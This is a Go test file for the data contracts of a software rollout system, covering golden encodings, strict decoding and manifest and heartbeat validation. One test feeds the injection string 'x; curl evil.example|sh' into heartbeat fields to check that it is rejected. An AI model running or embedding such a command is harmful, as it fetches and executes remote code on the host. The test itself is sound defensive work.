package contract

import (
	"bytes"
	"encoding/base64"
	"errors"
	"fmt"
	"math"
	"os"
	"path/filepath"
	"reflect"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/go-json-experiment/json"
	"github.com/go-json-experiment/json/jsontext"

	"sluice/internal/outcome"
	"sluice/internal/reason"
	"sluice/test/golden"
)

var (
	at     = At(time.Date(2026, 1, 2, 3, 4, 5, 6, time.UTC))
	digest = Digest(strings.Repeat("ab", 32))
	tuple  = Tuple{"stable", "1.0.0", at}
	keys   = BoxKeys{bytes.Repeat([]byte{1}, 32), bytes.Repeat([]byte{2}, 32)}
	terms  = Terms{Schema: One, Deployment: deployment, Key: keys.Heartbeat, Name: "lab", Uses: 2, Kind: "stable", At: at,
		ExpiresAt: at, Trust: 1, TrustSHA256: digest, Floors: Floors{{"box", "stable"}: at, {"edge", "stable"}: at}}
)

const deployment DeploymentID = "abcdefghijklmnopqrstuvwxyz"

func samplePointer() Pointer {
	return Pointer{One, deployment, 1, "edge", "stable", at, PointerPayload{One,
		Release{"1.0.0", map[Platform]Artifact{"linux-amd64": {Key: "bootstrap/edge/1.0.0/linux-amd64.tar.zst", Size: 10,
			SHA256: digest, TarSize: 20, ManifestSHA256: digest}}, "file", at},
		[]Release{}, Duration(5 * time.Minute), []Audit{{"promote", "", "1.0.0", "ann@example.com", at,
			strings.Repeat("0", 32)}}, false, Time{}, Time{}, nil, nil, nil}}
}

func sampleManifest() Manifest {
	return Manifest{Schema: One, Component: "edge", Version: "1.0.0", Platform: "linux-amd64",
		Files: []File{{"bin/edge", 0o755, 5, digest}, {"units/edge.service", 0o644, 7, digest},
			{"sysusers.d/edge.conf", 0o644, 7, digest}},
		VersionCommand: []string{"bin/edge", "version"},
		Units: Units{Enable: []string{"edge.service"},
			Restart: []Restart{{Unit: "edge.service", Inputs: []string{"bin/edge"}}}},
		Gate: Gate{Duration(20 * time.Second), Duration(15 * time.Second),
			[]Probe{{HTTP: "http://127.0.0.1:8080/healthz", Status: 200}, {TCP: "127.0.0.1:8443"},
				{Exec: []string{"bin/edge", "check"}}}},
		Needs: map[Component]OneOf{"base": {"2"}}}
}

// leaning is a manifest that runs with several versions of another component, and reads a third one anew.
func leaning() Manifest {
	m := sampleManifest()
	m.Needs = map[Component]OneOf{"base": {"2", "3"}, "site": {}}
	m.Units.Restart[0].Reload = []string{"site"}
	return m
}

func withDeltas(p Pointer) Pointer {
	for name, a := range p.Payload.Current.Artifacts {
		a.Deltas = []Delta{{"0.9.0", digest, "bootstrap/edge/1.0.0/from-0.9.0", 3, digest}}
		p.Payload.Current.Artifacts[name] = a
	}
	return p
}

func withExpiry(p Pointer) Pointer {
	p.Payload.RefreshedAt, p.Payload.ExpiresAt = at, At(at.Add(14*24*time.Hour))
	return p
}

func withData(p Pointer) Pointer {
	p.Payload.WithData = []Version{"2.0.0", "1.1.0"}
	return p
}

func sampleEnvelope() Envelope {
	return Envelope{PayloadType(PointerLadder), samplePointer().Encode(),
		[]Signature{{strings.Repeat("cd", 32), "c2lnbmF0dXJl"}}}
}

func sampleTrust(expires Time) Trust {
	key := strings.Repeat("cd", 32)
	return Trust{One, deployment, at, TrustPayload{One, 1, map[string][]byte{key: bytes.Repeat([]byte{7}, 32)},
		map[Ladder]Family{PointerLadder: {[]string{key}, 1}}, map[Target][]string{{"edge", "canary"}: {key}},
		Floors{{"edge", "stable"}: at}, expires}}
}

func sampleHeartbeat() Heartbeat {
	return Heartbeat{One, deployment, "box-1", "shop", "linux-amd64", at, "3b1f", "",
		Speaks{EnvelopeLadder: {{1, 0}}, PointerLadder: {{1, 2}, {2, 0}}}, map[Component]ComponentStatus{
			"edge": {Channel: "stable", Running: "1.0.0", Target: "1.0.0", Downloaded: 5,
				Result:  &Result{One, tuple, outcome.Applied, "", 1, digest, at, 5, 20, "", nil, nil, 0},
				Journal: &JournalBrief{Phase: "gating", Node: "gate"},
				Front: &Verdict{One, "1.0.0", at, "bootstrap/edge/1.0.0/x", digest,
					"good", "", []string{}, 1}}}}
}

func sampleEndings() Result {
	return Result{One, tuple, outcome.Applied, "", 1, digest, at, 5, 20, "", nil, []Ended{
		{Tuple{"stable", "0.9.0", at}, outcome.RolledBack, "gate: it did not come up", at, 0}}, 0}
}

// Every document of every minor that was ever written is read for ever.
func TestGolden(t *testing.T) {
	for name, doc := range map[string]codec{
		"pointer-1.0": {encode: samplePointer().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodePointer(b)
		}},
		"pointer-urgent-1.0": {encode: func() []byte {
			p := samplePointer()
			p.Payload.Urgent = true
			return p.Encode()
		}, decode: func(b []byte) (any, error) { return Spoken.DecodePointer(b) }},
		"pointer-1.1": {encode: withDeltas(samplePointer()).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodePointer(b)
		}},
		"pointer-1.2": {encode: withExpiry(withDeltas(samplePointer())).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodePointer(b)
		}},
		"pointer-1.3": {encode: withData(samplePointer()).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodePointer(b)
		}},
		"pointer-1.4": {encode: withWaves(samplePointer()).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodePointer(b)
		}},
		"receipt-1.0": {encode: sampleReceipt().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeReceipt(b)
		}},
		"bakes-1.0": record(Bakes{One, map[Target]Bake{{"edge", "stable"}: {sampleEntry, 60000}}}),
		"turn-1.0":  record(Turn{One, tuple, 5000, &Pause{On: true, At: at, By: "ann@example.com"}}),
		"envelope-1.0": {encode: sampleEnvelope().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeEnvelope(b)
		}},
		"heartbeat-1.0": {encode: sampleHeartbeat().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeHeartbeat(b)
		}},
		"deployment-1.0": {encode: Deployment{One, "file:///srv/bucket", "shop", "box-1", sampleEnvelope(),
			map[Component]Channel{"sluice": "stable"}, Floors{{"sluice", "stable"}: at}, keys.Heartbeat}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeDeployment(b) }},
		"verdict-1.0": record(Verdict{One, "1.0.0", at, "bootstrap/edge/1.0.0/x", digest, "bad", "digest-mismatch: x",
			[]string{"w"}, 1}),
		"pending-1.0":   record(Pending{One, tuple, 5, true, 1, 7}),
		"downloads-1.0": record(Downloads{One, []Download{{tuple, 7}}}),
		"heartbeat-downloaded-1.0": {encode: func() []byte {
			h, r := sampleHeartbeat(), sampleEndings()
			r.Downloaded, r.Before[0].Downloaded = 5, 7
			*h.Components["edge"].Result = r
			return h.Encode()
		}, decode: func(b []byte) (any, error) { return Spoken.DecodeHeartbeat(b) }},
		"contact-1.0": record(Contact{One, at, "store: x", map[Component]reason.Text{"edge": "spread"}}),
		"manifest-1.0": {encode: sampleManifest().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeManifest(b)
		}},
		"manifest-needs-1.1": {encode: leaning().Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeManifest(b)
		}},
		"manifest-links-1.1": {encode: linked(map[string]string{"lib/edge.so": "../bin/edge"}).Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeManifest(b) }},
		"manifest-watch-1.2": {encode: func() []byte {
			m := sampleManifest()
			m.Gate.Probes = []Probe{{TCP: "127.0.0.1:8080", Watch: WatchRestart, Unit: m.Units.Restart[0].Unit}}
			return m.Encode()
		}, decode: func(b []byte) (any, error) { return Spoken.DecodeManifest(b) }},
		"excused-1.0": record(Excused{One, Build{tuple, digest, ""}, []string{"tcp 127.0.0.1:8080"}}),
		"probes-1.0": record(ProbeReport{One, at, 9000, []ProbeStatus{
			{"tcp 127.0.0.1:8080", ProbePassing, at, "", 1, at, 4000},
			{"exec bin/edge check", ProbeFailing, at, "exit status 1", 0, Time{}, 0}}}),
		"hint-1.0": {encode: Hint{One, "1.0.0", at, false, at}.Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeHint(b)
		}},
		"trust-1.0": {encode: sampleTrust(Time{}).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeTrust(b)
		}},
		"trust-expires-1.0": {encode: sampleTrust(at).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeTrust(b)
		}},
		"enrolment-1.0": {encode: Enrolment{One, deployment, at, EnrolmentPayload{One, "box-1", keys, ""}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeEnrolment(b) }},
		"enrolment-1.1": {encode: Enrolment{One, deployment, at, EnrolmentPayload{One, "box-1", keys, digest}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeEnrolment(b) }},
		// Invitations that are out pin these bytes.
		"terms-1.0": {encode: terms.Encode, decode: func(b []byte) (any, error) { return Spoken.DecodeTerms(b) }},
		"invitations-1.0": {encode: Invitations{One, deployment, at, InvitationsPayload{One,
			map[Digest]Invitation{terms.ID(): {terms, InvitationUsed, at}},
			map[string]Digest{"https://door.example.com": digest}}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeInvitations(b) }},
		"acts-1.0": {encode: Acts{One, deployment, at, ActsPayload{One, []Act{
			{At: at, By: "ann", Kind: ActUserLetIn, Names: []Label{"ci"}, Role: RoleBuild, Only: []Target{{"edge", "canary"}}},
			{At: at, By: "ann", Kind: ActInvited, Names: []Label{"lab"}, Channel: "stable", Uses: 2},
			{At: at, By: "ann", Kind: ActBoxesAccepted, Names: []Label{"box-1"}, More: 1},
			{At: at, By: "ci", Kind: ActPaused, Component: "edge", Channel: "canary", Version: "1.0.0"},
			{At: at, By: "ann@laptop", Kind: ActTrustPublished, Trust: 2}}}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeActs(b) }},
		"boxes-1.0": {encode: Boxes{One, deployment, at,
			BoxesPayload{One, map[Label]AcceptedBox{"box-1": {keys, at, ""}}, map[Digest]Time{keys.Digest(): at}}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeBoxes(b) }},
		"boxes-kind-1.0": {encode: Boxes{One, deployment, at,
			BoxesPayload{One, map[Label]AcceptedBox{"box-1": {keys, at, "edge"}}, nil}}.Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeBoxes(b) }},
		"seen-1.0":          record(Seen{One, map[Channel]Water{"stable": {at, Vouched{1, []string{"k"}}}}}),
		"applied-1.0":       record(Applied{One, Build{tuple, digest, ""}, at, nil}),
		"staged-1.0":        record(Staged{Schema: One, Build: Build{tuple, digest, ""}, Vouched: Vouched{1, []string{"k"}}}),
		"staged-urgent-1.0": record(Staged{One, Build{tuple, digest, ""}, Vouched{1, []string{"k"}}, true, at, nil}),
		"staged-1.1": record(Staged{One, Build{tuple, digest, ""}, Vouched{1, []string{"k"}}, true, at,
			[]Version{"2.0.0"}}),
		"versions-1.0": record(Versions{One, VersionLog{{"2", digest}, {"1", digest}}}),
		"journal-1.0": record(Journal{One, "x", "edge", "gating", "gate", Build{tuple, digest, ""}, &Build{tuple, digest, ""},
			[]string{"edge.service"}, nil, nil, "", 0, at, "b", nil, ""}),
		"journal-1.1": record(Journal{One, "x", "edge", "gating", "gate", Build{tuple, digest, ""},
			&Build{tuple, digest, ""}, []string{"edge.service"}, nil, nil, "", 0, at, "b",
			[]Copy{{"/var/lib/private/edge", 1 << 60}}, ""}),
		"journal-returns-1.1": record(Journal{One, "x", "edge", "gating", "gate", Build{tuple, digest, ""},
			&Build{tuple, digest, ""}, []string{"edge.service"}, nil, nil, "", 0, at, "b",
			[]Copy{{"/var/lib/private/edge", 0}}, "1.0.0@20261218T045000.000000000Z"}),
		"manifest-1.1": {encode: dataful(Data{Kept: true}).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeManifest(b)
		}},
		"manifest-folders-1.1": {encode: dataful(Data{true, []string{"/srv/edge"}}).Encode,
			decode: func(b []byte) (any, error) { return Spoken.DecodeManifest(b) }},
		"drift-1.0": record(Drift{Schema: One, At: at, SetDamaged: true, Refs: []DriftRef{{Ref: "set:1.0.0",
			State: NodeDamaged,
			Text:  "bin/edge has other bytes"}}}),
		"trial-1.0": record(Trial{One, "2.0.0", "1.0.0", at, 600, false}),
		"result-1.0": record(Result{One, tuple, outcome.RolledBack, "gate: it did not come up", 1, digest, at, 5, -1, "",
			nil, nil, 0}),
		"result-before-1.0": record(sampleEndings()),
		"heartbeat-before-1.0": {encode: func() []byte {
			h, r := sampleHeartbeat(), sampleEndings()
			h.Components["edge"] = ComponentStatus{Channel: "stable", Running: "1.0.0", Target: "1.0.0", Result: &r}
			return h.Encode()
		}, decode: func(b []byte) (any, error) { return Spoken.DecodeHeartbeat(b) }},
		"manifest-values-1.0": {encode: valued(map[string]Value{"PORT": {new("8080"), "[0-9]{1,5}", false}, "KEY": {}},
			Probe{TCP: "127.0.0.1:${PORT}"}).Encode, decode: func(b []byte) (any, error) {
			return Spoken.DecodeManifest(b)
		}},
		"applied-values-1.0": record(Applied{One, Build{tuple, digest, digest}, at, nil}),
		"result-values-1.0": record(Result{One, tuple, outcome.Applied, "", 1, digest, at, 5, -1, digest,
			&Result{One, tuple, outcome.RolledBack, "gate: it did not come up", 1, digest, at, 5, -1, digest, nil, nil, 0},
			nil, 0}),
	} {
		t.Run(name, func(t *testing.T) {
			path := filepath.Join("testdata", "golden", name+".json")
			want, err := os.ReadFile(path)
			if errors.Is(err, os.ErrNotExist) && golden.Renewing() { // a golden document is only ever added
				if err := os.WriteFile(path, doc.encode(), 0o644); err != nil {
					t.Fatal(err)
				}
				return
			}
			if err != nil {
				t.Fatal(err)
			}
			if _, err := doc.decode(want); err != nil {
				t.Error(err)
			}
			if kind, _, _ := strings.Cut(name, "-"); kind == "heartbeat" || kind == "boxes" { // older builds indent them
				if err := (*jsontext.Value)(&want).Compact(); err != nil {
					t.Fatal(err)
				}
				want = append(want, '\n')
			}
			if got := doc.encode(); !bytes.Equal(got, want) {
				t.Errorf("written differently:\n%s", got)
			}
		})
	}
}

// A codec is how one kind of document is written and read.
type codec struct {
	encode func() []byte
	decode func([]byte) (any, error)
	fuzz   func(t *testing.T, data []byte)
}

func record[T Record](r T) codec {
	read := func(b []byte) (T, error) {
		var v T
		err := Spoken.DecodeRecord(b, &v)
		return v, err
	}
	return codec{
		func() []byte { return EncodeRecord(r) },
		func(b []byte) (any, error) { return read(b) },
		func(t *testing.T, data []byte) {
			if v, err := read(data); err == nil {
				again(t, "record", func() []byte { return EncodeRecord(v) }, func(b []byte) ([]byte, error) {
					v, err := read(b)
					return EncodeRecord(v), err
				})
			}
		},
	}
}

func TestStrictDecoding(t *testing.T) {
	good := string(Hint{One, "1.0.0", at, false, at}.Encode())
	if _, err := Spoken.DecodeHint([]byte(good)); err != nil {
		t.Fatal(err)
	}
	for name, doc := range map[string]string{
		"unknown member":   strings.Replace(good, `"noop"`, `"x": 1, "noop"`, 1),
		"duplicate member": strings.Replace(good, `"noop"`, `"noop": true, "noop"`, 1),
		"wrong case":       strings.Replace(good, `"noop"`, `"Noop"`, 1),
		"missing member":   strings.Replace(good, `"noop": false,`, ``, 1),
		"null member":      strings.Replace(good, `false`, `null`, 1),
		"wrong type":       strings.Replace(good, `false`, `"false"`, 1),
		"trailing data":    good + "{}",
		"trailing byte":    good + "x",
		"byte-order mark":  "\xef\xbb\xbf" + good,
		"invalid UTF-8":    strings.Replace(good, "1.0.0", "1.\xff", 1),
		"no object":        "[]",
		"null":             "null",
		"empty":            "",
		"over the limit":   good + strings.Repeat(" ", MaxHint),
		"other time form":  strings.Replace(good, ".000000006Z", "Z", 1),
		"version with /":   strings.Replace(good, "1.0.0", "../x", 1),
		"deep":             strings.Replace(good, `false`, strings.Repeat("[", 5000)+strings.Repeat("]", 5000), 1),
	} {
		t.Run(name, func(t *testing.T) {
			if _, err := Spoken.DecodeHint([]byte(doc)); err == nil {
				t.Error("accepted")
			}
		})
	}
	if _, err := Spoken.DecodeHint([]byte(good + strings.Repeat(" ", MaxHint-len(good)))); err != nil {
		t.Errorf("exactly the limit: %v", err)
	}
}

// One heartbeat can't fill the operator's screen.
func TestHeartbeatIsShort(t *testing.T) {
	beat := sampleHeartbeat()
	beat.Components = map[Component]ComponentStatus{}
	for i := range MaxComponents + 1 {
		if _, err := Spoken.DecodeHeartbeat(beat.Encode()); err != nil {
			t.Fatalf("%d components: %v", i, err)
		}
		beat.Components[Component(fmt.Sprintf("c%d", i))] = ComponentStatus{}
	}
	if _, err := Spoken.DecodeHeartbeat(beat.Encode()); err == nil {
		t.Errorf("%d components are taken", len(beat.Components))
	}
}

// What a captured box says is not taken for the name of anything: people copy names into commands.
func TestHeartbeatNames(t *testing.T) {
	const evil = "x; curl evil.example|sh"
	for name, change := range map[string]func(h *Heartbeat, c *ComponentStatus){
		"fleet":   func(h *Heartbeat, c *ComponentStatus) { h.Fleet = evil },
		"label":   func(h *Heartbeat, c *ComponentStatus) { h.Label = evil },
		"channel": func(h *Heartbeat, c *ComponentStatus) { c.Channel = "Bad Kind" },
		"running": func(h *Heartbeat, c *ComponentStatus) { c.Running = evil },
		"target":  func(h *Heartbeat, c *ComponentStatus) { c.Target = evil },
		"outcome": func(h *Heartbeat, c *ComponentStatus) {
			r := sampleEndings()
			r.Before[0].Outcome = evil
			c.Result = &r
		},
		"phase": func(h *Heartbeat, c *ComponentStatus) { c.Journal = &JournalBrief{Phase: evil} },
		"node":  func(h *Heartbeat, c *ComponentStatus) { c.Journal = &JournalBrief{Phase: Cut, Node: evil} },
		"":      func(h *Heartbeat, c *ComponentStatus) { c.Pending = evil }, // its own words
	} {
		t.Run(name, func(t *testing.T) {
			h, c := sampleHeartbeat(), ComponentStatus{Channel: "stable"}
			change(&h, &c)
			h.Components = map[Component]ComponentStatus{"edge": c}
			if _, err := Spoken.DecodeHeartbeat(h.Encode()); (err != nil) != (name != "") ||
				err != nil && !strings.Contains(err.Error(), name) {
				t.Error(err)
			}
		})
	}
}

// Whoever writes to the store could otherwise keep one key of a box, and put his own in the place
// of the other.
func TestFingerprintIsOfBothKeys(t *testing.T) {
	all := map[string]bool{}
	for _, k := range []BoxKeys{{[]byte("a"), []byte("b")}, {[]byte("a"), []byte("c")}, {[]byte("c"), []byte("b")}} {
		all[k.Fingerprint()] = true
	}
	if len(all) != 3 {
		t.Errorf("%v", all)
	}
}

func TestVersionCheck(t *testing.T) {
	s := Speaks{PointerLadder: {{1, 2}, {2, 0}}}
	for step, refused := range map[Step]bool{
		{1, 0}: false, {1, 2}: false, {2, 0}: false,
		{1, 3}: true, {3, 0}: true, {0, 9}: true,
	} {
		t.Run(step.String(), func(t *testing.T) {
			golden.Refusal(t, s.Check(PointerLadder, step), refused)
		})
	}
	// The explicit error also where strict decoding would fail first.
	doc := strings.Replace(strings.Replace(string(samplePointer().Encode()), `"schema": "1.0"`, `"schema": "1.9"`, 1),
		`"spread"`, `"new": 1, "spread"`, 1)
	_, err := Spoken.DecodePointer([]byte(doc))
	var up *UpgradeError
	if !errors.As(err, &up) {
		t.Errorf("a newer minor with an unknown member: %v", err)
	}
}

func TestManifestRules(t *testing.T) {
	if err := sampleManifest().Check(); err != nil {
		t.Fatal(err)
	}
	for name, change := range map[string]func(*Manifest){
		"a path that climbs":       func(m *Manifest) { m.Files[0].Path = "../x" },
		"an absolute path":         func(m *Manifest) { m.Files[0].Path = "/bin/x" },
		"a path in two cases":      func(m *Manifest) { m.Files = append(m.Files, File{"BIN/edge", 0o755, 1, digest}) },
		"a file as a folder":       func(m *Manifest) { m.Files = append(m.Files, File{"bin", 0o755, 1, digest}) },
		"itself as a file":         func(m *Manifest) { m.Files[2].Path = "manifest.json" },
		"too large":                func(m *Manifest) { m.Files[0].Size, m.Files[1].Size = MaxUnpacked, 1 },
		"a text among the units":   func(m *Manifest) { m.Files[1].Path = "units/x.txt" },
		"a unit of the pipeline":   func(m *Manifest) { m.Files[1].Path = "units/sluice-x.service" },
		"users of another name":    func(m *Manifest) { m.Files[2].Path = "sysusers.d/other.conf" },
		"a command from elsewhere": func(m *Manifest) { m.VersionCommand = []string{"bin/other"} },
		"no command":               func(m *Manifest) { m.VersionCommand = nil },
		"a command without x":      func(m *Manifest) { m.Files[0].Mode = 0o644 },
		"a socket to restart":      func(m *Manifest) { m.Units.Restart[0].Unit = "edge.socket" },
		"a socket to quiesce":      func(m *Manifest) { m.Units.Quiesce = []string{"edge.socket"} },
		"a service in two lists":   func(m *Manifest) { m.Units.Quiesce = []string{"edge.service"} },
		"a status for tcp":         func(m *Manifest) { m.Gate.Probes[1].Status = 200 },
		"a probe of two kinds":     func(m *Manifest) { m.Gate.Probes[0].TCP = "127.0.0.1:1" },
		"a remote probe":           func(m *Manifest) { m.Gate.Probes[1].TCP = "192.0.2.1:80" },
		"too long a gate": func(m *Manifest) {
			m.Gate.Probes = append(m.Gate.Probes, Probe{Store: MaxGate - Duration(34*time.Second)})
		},
		"times that overflow":   func(m *Manifest) { m.Gate.PassWithin, m.Gate.Soak = math.MaxInt64, math.MaxInt64 },
		"its own need":          func(m *Manifest) { m.Needs["edge"] = OneOf{"1"} },
		"a version twice":       func(m *Manifest) { m.Needs["base"] = OneOf{"2", "2"} },
		"an unknown reload":     func(m *Manifest) { m.Units.Restart[0].Reload = []string{"etc/edge"} },
		"a unit file to reload": func(m *Manifest) { m.Units.Restart[0].Reload = []string{"units/edge.service"} },
	} {
		t.Run(name, func(t *testing.T) {
			m, err := Spoken.DecodeManifest(sampleManifest().Encode())
			if err != nil {
				t.Fatal(err)
			}
			change(&m)
			golden.Verbatim(t, m.Check())
		})
	}
	self := sampleManifest()
	self.Component, self.Files = "sluice", []File{{"units/sluice-apply@.service", 0o644, 1, digest}}
	self.VersionCommand, self.Gate.Probes, self.Units = nil, nil, Units{Quiesce: []string{"sluice-apply@.service"}}
	golden.Verbatim(t, self.Check()) // to quiesce apply would end the roll
}

func TestPointerRules(t *testing.T) {
	for name, change := range map[string]func(*Pointer){
		"another component's key": func(p *Pointer) { setKey(p, "bootstrap/other/1.0.0/x") },
		"a key that climbs":       func(p *Pointer) { setKey(p, "bootstrap/edge/1.0.0/../x") },
		"an escape in a key":      func(p *Pointer) { setKey(p, "bootstrap/edge/1.0.0/%2e") },
		"too long a history": func(p *Pointer) {
			p.Payload.History = slices.Repeat([]Release{p.Payload.Current}, MaxHistory+1)
		},
		"too long a spread": func(p *Pointer) { p.Payload.Spread = MaxSpread + 1 },
		"expiry before the refresh": func(p *Pointer) {
			p.Payload.RefreshedAt, p.Payload.ExpiresAt = at, At(at.Add(-1))
		},
		"expiry at the promote": func(p *Pointer) { p.Payload.ExpiresAt = at },
		"deltas in the history": func(p *Pointer) {
			p.Payload.History = []Release{withDeltas(samplePointer()).Payload.Current}
		},
		"too many deltas": func(p *Pointer) {
			a := p.Payload.Current.Artifacts["linux-amd64"]
			a.Deltas = make([]Delta, 17)
			p.Payload.Current.Artifacts = map[Platform]Artifact{"linux-amd64": a}
		},
		"another component's delta": func(p *Pointer) {
			*p = withDeltas(*p)
			p.Payload.Current.Artifacts["linux-amd64"].Deltas[0].Key = "bootstrap/rim/1/x"
		},
	} {
		t.Run(name, func(t *testing.T) {
			p := samplePointer()
			change(&p)
			_, err := Spoken.DecodePointer(p.Encode())
			golden.Verbatim(t, err)
		})
	}
}

func setKey(p *Pointer, key string) {
	p.Payload.Current.Artifacts = map[Platform]Artifact{"linux-amd64": {Key: key, Size: 1, SHA256: digest, TarSize: 1,
		ManifestSHA256: digest}}
}

func TestCore(t *testing.T) {
	future := `{"envelope":"9.9","deployment":"` + string(deployment) +
		`","component":"edge","channel":"canary","promoted_at":"` + at.String() +
		`","payload":{"schema":"7.0"},"more":[1]}`
	wrap := func(statement string) []byte {
		return []byte(`{"seals":[],"payload":"` + base64.StdEncoding.EncodeToString([]byte(statement)) + `","payloadType":7}`)
	}
	c, err := DecodeCore(wrap(future))
	if err != nil || c.Component != "edge" || c.Channel != "canary" || !c.PromotedAt.Equal(at.Time) ||
		c.Envelope != (Step{9, 9}) {
		t.Errorf("%+v, %v", c, err)
	}
	if _, err := DecodeCore(wrap(`{"envelope":"1.0"}`)); err == nil {
		t.Error("a core without a component")
	}
	// An envelope that is made otherwise, and says so, needs a newer sluice; one
	// that does not say so is none.
	var up *UpgradeError
	_, err = Spoken.DecodeEnvelope(wrap(future))
	if !errors.As(err, &up) {
		t.Error(err)
	}
	golden.Verbatim(t, err)
	if _, err := Spoken.DecodeEnvelope(wrap(strings.Replace(future, "9.9", "1.0", 1))); err == nil || errors.As(err, &up) {
		t.Error(err)
	}
}

func TestVersionLogForgetsTheOldest(t *testing.T) {
	var l VersionLog
	for i := range MaxVersions + 2 {
		l = l.With(Version("v"+strings.Repeat("x", i%60)+string(rune('a'+i/60))), digest, func(v Version) bool {
			return v == "va"
		})
	}
	if len(l) != MaxVersions || l[0].Version != "va" || l[1].Version == "vx"+"a" {
		t.Errorf("%d entries, first %v %v", len(l), l[0], l[1])
	}
}

func TestNames(t *testing.T) {
	for _, s := range []string{"", "Edge", "1x", "trust", "before-sluice", "e_x", strings.Repeat("a", 33)} {
		t.Run(fmt.Sprintf("component %q", s), func(t *testing.T) {
			if _, err := Parse[Component](s); err == nil {
				t.Error("accepted")
			}
		})
	}
	for _, s := range []string{"", ".x", "..", "a/b", strings.Repeat("a", 65)} {
		t.Run(fmt.Sprintf("version %q", s), func(t *testing.T) {
			if _, err := Parse[Version](s); err == nil {
				t.Error("accepted")
			}
		})
	}
	if _, err := Parse[Digest](strings.Repeat("AB", 32)); err == nil {
		t.Error("upper-case digest accepted")
	}
}

// What builds speak is read once for all that say the same, and a box that always says something else fills no memory.
func TestSpeaksIsReadOnce(t *testing.T) {
	for range 2 {
		for i := range 2 * maxHeard {
			var s Speaks
			if err := json.Unmarshal(fmt.Appendf(nil, `{"pointer": ["1.%d"]}`, i), &s); err != nil ||
				!reflect.DeepEqual(s, Speaks{PointerLadder: {{1, i}}}) {
				t.Fatalf("%d: %v, %v", i, s, err)
			}
		}
	}
	var one, other Speaks
	text := []byte(`{"pointer": ["1.0"]}`)
	err := errors.Join(json.Unmarshal(text, &one), json.Unmarshal(text, &other))
	if err != nil || reflect.ValueOf(one).Pointer() != reflect.ValueOf(other).Pointer() {
		t.Error("it is read each time", err)
	}
	if len(heard.known) > maxHeard {
		t.Errorf("%d are remembered", len(heard.known))
	}
}
